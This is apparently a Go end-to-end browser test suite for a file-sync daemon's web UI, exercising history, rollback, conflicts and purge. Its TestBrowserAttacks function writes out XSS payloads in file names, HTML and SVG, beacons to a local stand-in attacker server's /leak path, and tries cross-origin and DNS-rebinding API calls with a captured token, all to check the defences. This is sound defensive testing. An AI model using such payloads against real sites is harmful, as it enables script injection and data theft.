package e2e

import (
	"bytes"
	"context"
	"fmt"
	"image"
	"image/color"
	"image/png"
	"net/http"
	"net/http/httptest"
	"os"
	"path/filepath"
	"strings"
	"testing"
	"time"

	"github.com/chromedp/chromedp"
	"github.com/chromedp/chromedp/kb"

	"github.com/lockstep-sync/lockstep/daemon/api"
	"github.com/lockstep-sync/lockstep/internal/test/harness"
)

// uiTest is a browser and a cluster of two nodes. The desktop is the voter.
type uiTest struct {
	*browser
	cluster         *harness.Cluster
	desktop, laptop *harness.Node
}

func newUITest(t *testing.T) *uiTest {
	ctx := testContext(t, 10*time.Minute)
	u := &uiTest{browser: newBrowser(t, ctx), cluster: newCluster(t)}
	for _, name := range []string{"desktop", "laptop"} {
		_, err := u.cluster.Add(ctx, name)
		must(t, err)
	}
	u.desktop, u.laptop = u.cluster.Nodes[0], u.cluster.Nodes[1]
	return u
}

// share syncs the test folder and signs in on the desktop. It returns the UI's address.
func (u *uiTest) share() string {
	must(u.t, u.cluster.Share(u.ctx, folderName))
	return u.signIn(u.desktop)
}

// save writes a file, waits until it has synced, and returns the folder's revision.
func (u *uiTest) save(n *harness.Node, path, content string) uint64 {
	u.t.Helper()
	writeFile(u.t, n, path, []byte(content))
	lockstep(u.t, u.ctx, n, 0, "wait", "--all")
	return waitIdle(u.t, u.ctx, u.cluster).HeadRevision
}

// expect waits until a file has the given content on both nodes.
func (u *uiTest) expect(path, want string) {
	u.t.Helper()
	waitContent(u.t, u.ctx, treePath(u.desktop, path), want)
	waitContent(u.t, u.ctx, treePath(u.laptop, path), want)
}

func waitContent(t *testing.T, ctx context.Context, path, want string) {
	t.Helper()
	ctx, cancel := context.WithTimeout(ctx, time.Minute)
	defer cancel()
	must(t, harness.Until(ctx, "the content of "+path, func() error {
		got, err := os.ReadFile(path)
		if err == nil && string(got) != want {
			err = fmt.Errorf("got %.200q, want %.200q", got, want)
		}
		return err
	}))
}

func gradient(t *testing.T, blue uint8) string {
	img := image.NewRGBA(image.Rect(0, 0, 256, 160))
	for y := range 160 {
		for x := range 256 {
			img.Set(x, y, color.RGBA{uint8(x), uint8(y), blue, 255})
		}
	}
	var buf bytes.Buffer
	must(t, png.Encode(&buf, img))
	return buf.String()
}

func tripPlan(day string) string {
	return "# Trip to Lisbon\n\nWe leave on " + day + ".\n\n- Book the train\n- Find a hotel near the river\n"
}

func TestBrowserOffline(t *testing.T) {
	u := newUITest(t)
	must(t, u.cluster.Share(u.ctx, folderName))
	u.save(u.laptop, "plan.md", "first")
	must(t, u.desktop.Kill())
	u.signIn(u.laptop)
	u.click(folderName, "History")
	for _, text := range []string{"good", "oops"} {
		writeFile(t, u.laptop, "plan.md", []byte(text))
		waitSave(t, u.ctx, u.laptop, "plan.md", "modify", text)
	}
	u.see("Not in history yet")
	u.click("Files")
	u.see("(queued)")
	u.click("History", "Undo the latest change, a queued save")
	u.see("This changes 1 file")
	u.click("Undo this change")
	waitContent(t, u.ctx, treePath(u.laptop, "plan.md"), "good")
	u.click("Undo")
	waitContent(t, u.ctx, treePath(u.laptop, "plan.md"), "oops")
}

func TestBrowserCallsNewFolderByItsTitle(t *testing.T) {
	u := newUITest(t)
	u.signIn(u.desktop)
	for _, c := range []struct{ directory, name, title string }{
		{"Meine Fotos Ä", "", "Meine Fotos Ä"},
		{"scans", "Tax Returns", "Tax Returns"},
	} {
		u.click("Add folder")
		u.fill("Directory", filepath.Join(t.TempDir(), c.directory))
		if c.name != "" {
			u.fill("Name", c.name)
		}
		u.click("Add")
		u.see("Added " + c.title)
	}
}

func TestBrowserManageFoldersAndMachines(t *testing.T) {
	u := newUITest(t)
	u.signIn(u.desktop)
	u.see("No folders yet")
	u.audit("empty")

	writeFile(t, u.desktop, "plan.md", []byte("from the desktop"))
	u.click("Add folder")
	u.fill("Directory", u.desktop.Tree)
	u.fill("Name", "not/a name")
	u.click("Browse", "Add")
	u.see("use a-z")
	u.audit("add-folder")
	u.fill("Name", folderName)
	u.click("Add")
	u.see("choose Sync here")
	u.see("In sync")

	// Joining with a directory that has files needs a confirmation.
	writeFile(t, u.laptop, "notes.md", []byte("from the laptop"))
	u.signIn(u.laptop)
	u.click("Sync here")
	u.fill("Directory", u.laptop.Tree)
	u.click("Add")
	u.see("They will be merged")
	u.audit("merge")
	u.click("Merge")
	u.expect("plan.md", "from the desktop")
	u.expect("notes.md", "from the laptop")

	// Pause the folder, so that a slow download starts when it resumes.
	u.click(folderName, "Pause")
	u.see("Syncing is paused")
	writeFile(t, u.desktop, "video.mp4", randomBytes(1, 48<<20))
	lockstep(t, u.ctx, u.desktop, 0, "wait")
	must(t, u.laptop.Limit(1<<20))
	u.click("Resume", "Home")
	u.until("progress", `() => document.querySelector("progress")?.value > 0`)
	u.click("Advanced pages", "Diagnostics")
	u.see("Throughput")
	u.seeNo("Down 0 B/s")
	u.click("Home")
	u.audit("home-downloading")
	must(t, u.laptop.Limit(0))

	u.click(folderName, "Settings")
	u.fill("Patterns", "*.tmp\n")
	u.click("Save rules")
	u.expect(".lockstepignore", "*.tmp\n")
	u.fill("Direction", "receive")
	u.click("Save")
	u.see("Saved the settings")
	if f, err := u.laptop.Folder(u.ctx, folderName); err != nil || f.Mode != "receive" {
		t.Errorf("mode is %q (error %v), want receive", f.Mode, err)
	}
	u.audit("settings")
	u.click("Remove folder", "Remove")
	u.see("Not synced on this machine")

	u.signIn(u.desktop)
	u.click("Advanced pages", "Diagnostics")
	u.audit("diagnostics")
	u.click("Machines", "Advanced details", "Settings of laptop", "Advanced settings")
	u.fill("Voting", "never")
	u.click("Save", "Invite a machine", "It is mine")
	u.audit("invite")
	u.seeNo("lockstep up")
	token := u.call(`() => document.querySelector("dialog code").innerText`)
	server, err := u.cluster.NewNode("server")
	must(t, err)
	must(t, server.Init(u.ctx, "join", token))
	must(t, server.Start(u.ctx))
	u.see("server has joined")
	u.click("Close")
	u.see("Direct connection")
	u.audit("machines")
	u.click("Remove laptop", "Remove")
	u.see("Removed laptop")

	invite := decode[api.Invite](t, lockstep(t, u.ctx, u.desktop, 0, "invite", "--json").Stdout)
	u.see("Unused invites")
	u.audit("invites")
	u.click("Revoke invite " + invite.ID)
	u.seeNo("Invite " + invite.ID)
}

func TestBrowserHistory(t *testing.T) {
	u := newUITest(t)
	u.share()
	u.click(folderName, "History")
	u.see("No revisions yet")
	u.save(u.laptop, "plan.md", tripPlan("Monday"))
	u.see("plan.md") // without reloading
	u.save(u.desktop, "photos/sunset.png", gradient(t, 40))
	old := u.save(u.desktop, "budget.csv", "train,120\n")
	u.save(u.laptop, "photos/sunset.png", gradient(t, 220))
	must(t, os.Remove(treePath(u.laptop, "budget.csv")))
	head := u.save(u.laptop, "plan.md", tripPlan("Friday"))
	u.see(fmt.Sprint("Revision ", head))
	u.audit("timeline")

	// Browse and search the past.
	u.click(fmt.Sprint("Browse revision ", old), "Actions for budget.csv", "Download")
	waitContent(t, u.ctx, filepath.Join(u.downloads, "budget.csv"), "train,120\n")
	u.audit("files")
	u.fill("As of", time.Now().AddDate(0, 0, 2).Format("2006-01-02T15:04"))
	u.see(fmt.Sprint("looking at revision ", head))
	u.fill("Search by name", "SUN")
	u.click("photos/sunset.png", "Versions")
	u.seeImages(2)
	u.audit("image")

	u.click("Space")
	u.see("budget.csv")
	u.audit("space")

	u.click("Deleted")
	u.audit("deleted")
	u.click("Recover budget.csv")
	u.expect("budget.csv", "train,120\n")
	u.see("No deleted files")

	// Restore one file, and undo that.
	u.click("Files", "plan.md", "Versions")
	u.see("We leave on Monday")
	u.see("We leave on Friday")
	u.audit("versions")
	u.click("Revision 1", "Restore", "Restore")
	u.see("Restored plan.md")
	u.expect("plan.md", tripPlan("Monday"))
	u.click("Undo")
	u.expect("plan.md", tripPlan("Friday"))

	// A rollback must not remove a file that its preview did not show.
	u.click("History", fmt.Sprint("Roll back to here, revision ", old))
	u.see("This changes 2 files")
	u.audit("rollback")
	u.save(u.laptop, "late.txt", "saved after the preview")
	u.click("Roll back")
	u.see("This changes 3 files")
	u.expect("late.txt", "saved after the preview")
	u.click("Roll back and delete 1 file")
	u.see("Rolled back " + folderName)
	u.expect("plan.md", tripPlan("Monday"))
	u.click("Undo")
	u.expect("plan.md", tripPlan("Friday"))
	u.expect("late.txt", "saved after the preview")

	// Back returns to the results of a search.
	u.click("Files")
	u.fill("Search by name", "sun")
	u.click("photos/sunset.png")
	u.see("Versions")
	u.call(`() => history.back()`)
	u.see("photos/sunset.png")
}

func TestBrowserRecovery(t *testing.T) {
	u := newUITest(t)
	u.share()
	u.save(u.desktop, "plan.md", tripPlan("Monday"))
	u.click(folderName, "History")
	u.see("1 file")

	// A page that was opened during an outage loads by itself afterwards.
	u.call(`() => { window.realFetch = fetch; window.fetch = () => Promise.reject(new TypeError("offline")) }`)
	u.see("Disconnected")
	u.click("Files")
	u.see("cannot be reached")
	u.call(`() => { window.fetch = realFetch }`)
	u.see("plan.md")

	moved := u.desktop.Tree + "-moved"
	must(t, os.Rename(u.desktop.Tree, moved))
	u.see(u.desktop.Tree + " is missing")
	u.click("Locate folder")
	u.fill("Directory", moved)
	u.click("Use this directory")
	u.see("In sync")
}

func TestBrowserPurge(t *testing.T) {
	u := newUITest(t)
	u.share()
	u.save(u.desktop, "key.txt", "secret")
	u.save(u.desktop, "key.txt", "redacted")
	u.click(folderName, "Files", "key.txt", "Versions", "Advanced", "Purge from history…")
	u.see("The current content is kept")
	u.see("erases it in the background")
	u.audit("purge")
	u.click("Purge")
	u.see("· purged")
	must(t, os.Remove(treePath(u.desktop, "key.txt")))
	u.click("Deleted")
	u.see("Purged from history")
	u.see("Recover")
	u.audit("purged")

	lockstep(t, u.ctx, u.desktop, 0, "folder", "rm", folderName, "--everywhere")
	u.click("Activity", "Restore")
	u.see("tags and settings come back")
	u.click("Restore")
	u.seeNo("Removed folders")
	u.click("Home")
	u.see("Not synced on this machine")
	lockstep(t, u.ctx, u.desktop, 0, "folder", "rm", folderName, "--everywhere")
	u.click("Activity", "Destroy")
	u.see("cannot undo")
	u.click("Destroy")
	u.seeNo("Removed folders")
}

// The page says so when a restore does not update the file that the user is looking at.
func TestBrowserAlerts(t *testing.T) {
	u := newUITest(t)
	fill := func(n *harness.Node, content string) {
		for i := range 30 {
			writeFile(t, n, fmt.Sprint(i), []byte(content))
		}
		lockstep(t, u.ctx, n, 0, "wait", "--all")
	}
	u.share()
	fill(u.desktop, "original")
	lockstep(t, u.ctx, u.laptop, 0, "tag", "safe")
	lockstep(t, u.ctx, u.laptop, 0, "tag", "--delete", "safe")
	lockstep(t, u.ctx, u.laptop, 0, "folder", "set", folderName, "retention=all=1d")
	fill(u.laptop, "encrypted")
	u.see(`"laptop" shortened the retention`)
	u.see(`"laptop" rewrote or renamed 30 of the 30 files`)
	u.audit("alerts")

	u.click("Review rollback")
	u.see("This changes 30 files")
	u.click("Roll back")
	u.expect("0", "original")
	u.seeNo("rewrote or renamed")
	u.see("deleted the tag")
	u.seeNo("lockstep history tag")
	u.click("Dismiss alert")
	u.seeNo("deleted the tag")
	u.click("Dismiss alert")
	u.seeNo("shortened the retention")
}

func TestBrowserResumesRestoredFolder(t *testing.T) {
	u := newUITest(t)
	u.share()
	u.save(u.desktop, "plan.md", "Monday")
	lockstep(t, u.ctx, u.laptop, 0, "folder", "rm", folderName, "--everywhere", "--yes")
	waitStorageNotice(t, u.ctx, u.desktop, "its files remain at")
	lockstep(t, u.ctx, u.laptop, 0, "folder", "restore", folderName)
	u.see("was restored, but is not synced on this machine")
	u.audit("restored-folder")

	u.click("Sync here again…", "Add", "Merge")
	u.seeNo("removed the folder")
	u.see("In sync")
}

func TestBrowserRestoreElsewhere(t *testing.T) {
	u := newUITest(t)
	u.share()
	u.save(u.desktop, "draft.md", tripPlan("Monday"))
	must(t, os.Rename(treePath(u.desktop, "draft.md"), treePath(u.desktop, "plan.md")))
	lockstep(t, u.ctx, u.desktop, 0, "wait", "--all")
	lockstep(t, u.ctx, u.desktop, 0, "folder", "set", folderName, "mode=send")

	u.click(folderName, "Files", "plan.md", "Versions", "Revision 1", "Restore under old name")
	u.see("It does not replace plan.md")
	u.click("Restore")
	u.see("may not be updated yet")
	waitContent(t, u.ctx, treePath(u.laptop, "draft.md"), tripPlan("Monday"))
	u.see("All changes sent")
	u.seeNo("In sync")
}

func TestBrowserProblems(t *testing.T) {
	u := newUITest(t)
	u.share()
	for i := range 1200 {
		writeFile(t, u.desktop, fmt.Sprintf("scans/%04d.txt", i), fmt.Append(nil, i))
	}
	u.save(u.desktop, "logo.png", gradient(t, 0))
	u.save(u.desktop, "plan.md", tripPlan("Monday"))

	// Large directories are paged.
	u.click(folderName, "Files", "scans", "Next")
	u.see("0100.txt")
	u.seeNo("0099.txt")

	lockstep(t, u.ctx, u.laptop, 0, "folder", "pause", folderName)
	for i, n := range u.cluster.Nodes {
		writeFile(t, n, "plan.md", []byte(tripPlan([]string{"Tuesday", "Friday"}[i])))
		writeFile(t, n, "logo.png", []byte(gradient(t, uint8(100+150*i))))
	}
	lockstep(t, u.ctx, u.desktop, 0, "wait")
	lockstep(t, u.ctx, u.laptop, 0, "folder", "resume", folderName)
	u.click("Home")
	u.see("2 conflicts are open")
	u.click("Resolve", "plan.md")
	u.see("We leave on Tuesday")
	u.see("We leave on Friday")
	u.audit("conflict")
	// The second half of a double click must not choose a version.
	u.call(`() => ` + findControl + `("Keep the version from this machine").dispatchEvent(new MouseEvent("click", {detail: 2}))`)
	u.click("Keep the version from laptop")
	u.expect("plan.md", tripPlan("Friday"))
	u.seeImages(2)
	u.audit("conflict-image")
	u.click("Keep the version from this machine")
	u.see("No conflicts")
	u.expect("logo.png", gradient(t, 100))

	u.click("Home")
	deleteScans := func() {
		waitSynced(t, u.ctx, u.cluster, u.desktop)
		u.seeNo("held for approval")
		must(t, os.Rename(treePath(u.desktop, "scans"), filepath.Join(t.TempDir(), "scans")))
		u.see("held for approval")
	}
	deleteScans()
	u.audit("held")
	u.click("Revert", "Revert")
	u.see("The changes were reverted")
	u.expect("scans/0007.txt", "7")
	deleteScans()
	u.click("Review and approve")
	u.see("scans")
	u.audit("approve")
	u.click("Approve")
	u.see("The changes were approved")
	waitSynced(t, u.ctx, u.cluster, u.desktop)
	if _, err := os.Stat(treePath(u.laptop, "scans")); !os.IsNotExist(err) {
		t.Errorf("the approved deletion did not reach the laptop: %v", err)
	}

	// The keyboard opens and closes a dialog, and the focus returns to its button.
	u.click("Machines", "Home")
	u.until("the button", `() => !!`+findControl+`("Add folder")`)
	for range 10 {
		if u.call(`() => document.activeElement.innerText`) != "Add folder" {
			u.do(chromedp.KeyEvent(kb.Tab))
		}
	}
	u.do(chromedp.KeyEvent(kb.Enter))
	u.see("Add a folder")
	u.do(chromedp.KeyEvent(kb.Escape))
	u.until("the focus", `() => document.activeElement.innerText === "Add folder"`)

	u.see("In sync")
	must(t, u.desktop.Kill())
	u.see("Disconnected")
	u.seeNo("In sync")
	u.audit("disconnected")
	u.signIn(u.laptop)
	u.see(`reconnect "desktop"`)
	u.audit("no-quorum")
}

func TestBrowserAttacks(t *testing.T) {
	u := newUITest(t)
	const payload = `localStorage.attacked=1`
	const hostileName = `"><img src=x onerror=` + payload + `>#?%.txt`
	address := u.share()
	if url := u.call(`() => location.href`); strings.Contains(url, "token") {
		t.Errorf("the token remains in the address bar: %s", url)
	}
	attacker := httptest.NewServer(http.HandlerFunc(func(w http.ResponseWriter, r *http.Request) {
		if r.URL.Path == "/leak" || r.Header.Get("Cookie") != "" {
			t.Errorf("the attacker received %s with headers %v", r.URL, r.Header)
		}
		fmt.Fprint(w, "<!doctype html><title>Attacker</title>")
	}))
	defer attacker.Close()

	page := `<script>` + payload + `</script><img src="` + attacker.URL + `/leak">`
	files := map[string]string{
		"page.html": page,
		"page.png":  page,
		"image.svg": `<svg xmlns="http://www.w3.org/2000/svg" width="9" height="9" onload="` + payload + `"><image href="` + attacker.URL + `/leak"/></svg>`,
	}
	for name, content := range files {
		u.save(u.laptop, name, content)
	}
	for name, shown := range map[string]string{hostileName: hostileName, "a\u202efdp.exe": `a\u{202e}fdp.exe`, "caf\xe9": "caf\ufffd"} {
		u.save(u.laptop, name, "harmless text")
		u.click(folderName, shown)
		u.see("harmless text")
	}
	u.click("Files", "page.html")
	u.see(page)
	u.click("Files", "page.png")
	u.see("No preview")
	u.click("Files", "image.svg")
	u.seeImages(1)

	// Navigating to a file's address downloads it instead of displaying it.
	for name, content := range files {
		u.call(`async (folder, rel) => {
			const {call} = await import("./lib/api.js");
			const {revision} = await import("./lib/path.js");
			location.href = (await call("link", {target: {folder, rel}, rev: revision()})).url;
		}`, folderName, name)
		waitContent(t, u.ctx, filepath.Join(u.downloads, name), content)
	}

	// The content security policy would contain a bug in the page.
	for _, attack := range []string{
		`() => { document.body.innerHTML = "<b>injected</b>" }`,
		`(url) => fetch(url, {mode: "no-cors"})`,
		`(url) => import(url)`,
	} {
		if _, err := u.evaluate(attack, attacker.URL+"/leak"); err == nil {
			t.Errorf("the page was allowed to run %s", attack)
		}
	}
	if u.call(`() => localStorage.attacked`) != "undefined" {
		t.Error("a synced file ran a script")
	}

	// Another origin cannot call the API, even with the token.
	token := u.call(`async () => (await import("./lib/api.js")).token.value`)
	const pause = `(address, token, name, mode) => fetch(address + "api/v1/folder/pause", {
		method: "POST", mode, credentials: "include", body: JSON.stringify({name, paused: true}),
		headers: {"Content-Type": "application/json", Authorization: "Bearer " + token},
	}).then((response) => response.status, () => 0)`
	u.do(chromedp.Navigate(attacker.URL))
	for _, mode := range []string{"cors", "no-cors"} {
		u.call(pause, address, token, folderName, mode)
	}
	// Neither can a page whose host name was rebound to loopback.
	u.do(chromedp.Navigate(strings.Replace(address, "127.0.0.1", "attacker.test", 1)))
	u.seeNo("Sign in")
	u.call(pause, "/", token, folderName, "same-origin")
	if f, err := u.desktop.Folder(u.ctx, folderName); err != nil || f.State == "paused" {
		t.Errorf("after the attacks, the folder is %s (error %v)", f.State, err)
	}

	// A forged login link does not sign the user out, but a new token does.
	u.do(chromedp.Navigate(address + "#token=forged"))
	u.see("Your files")
	if status := u.call(pause, address, token, folderName, "same-origin"); status != "200" {
		t.Errorf("the request that the attacks imitate returned %s", status)
	}
	link := lockstep(t, u.ctx, u.desktop, 0, "ui", "--reset-token", "--print").Stdout
	u.see("Sign in")
	u.seeNo(folderName)
	u.audit("sign-in")
	u.fill("Or paste a login link", strings.TrimSpace(link))
	u.click("Sign in")
	u.see("Your files")
}
